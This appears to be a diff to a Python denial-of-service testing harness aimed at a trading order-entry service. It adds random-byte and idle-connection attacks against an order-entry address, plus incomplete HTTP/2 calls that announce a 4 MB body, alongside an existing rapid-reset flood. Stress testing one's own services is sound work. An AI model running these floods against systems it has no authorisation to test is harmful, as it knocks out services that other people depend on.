@@ -51,6 +51,7 @@ class Target(msgspec.Struct):
     tls: str = ""
     orders: int = 1_000_000
     source: str = "127.0.0.1"
+    order_entry: str = ""
 
 
 #: One attempt after the other; each yields when it has begun another one.
@@ -60,7 +61,7 @@ ATTACKS: dict[str, Attack] = {}
 ON_LARGE_BOOK = ("state hashes of a large book", "sweeps of a large book")
 
 PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
-HEADERS, RESET, SETTINGS, PING, WINDOW_UPDATE = 1, 3, 4, 6, 8
+DATA, HEADERS, RESET, SETTINGS, PING, WINDOW_UPDATE = 0, 1, 3, 4, 6, 8
 #: The beginning of a TLS handshake: a record of 512 bytes with a ClientHello.
 TLS_HELLO = bytes.fromhex("160301020001") + bytes(511)
 MEBIBYTE = 1024 * 1024
@@ -142,6 +143,20 @@ def few_descriptors(target: Target) -> AsyncIterator[None]:
     return idle_connections(target)
 
 
+def at_order_entry(target: Target) -> Target:
+    return msgspec.structs.replace(target, address=target.order_entry)
+
+
+@attack("random bytes at order entry")
+def random_frames(target: Target) -> AsyncIterator[None]:
+    return random_bytes(at_order_entry(target))
+
+
+@attack("idle connections at order entry")
+def idle_at_order_entry(target: Target) -> AsyncIterator[None]:
+    return idle_connections(at_order_entry(target))
+
+
 # --- HTTP/2 ----------------------------------------------------------------------------------
 
 
@@ -201,6 +216,13 @@ def rapid_reset(target: Target) -> AsyncIterator[None]:
         (frame(HEADERS, headers, flags=4, stream=n) + frame(RESET, cancel, stream=n) for n in streams),
         at_once=50,
     )
+
+
+def incomplete_call(path: str, stream: int, size: int) -> bytes:
+    """A call with the first ``size`` bytes of a request of 4 MB."""
+    body = b"\0" + struct.pack(">I", 4_000_000) + bytes(size)
+    pieces = (frame(DATA, body[at : at + 16_000], stream=stream) for at in range(0, len(body), 16_000))
+    return frame(HEADERS, request_headers(path), flags=4, stream=stream) + b"".join(pieces)
 
 
 # --- calls -----------------------------------------------------------------------------------
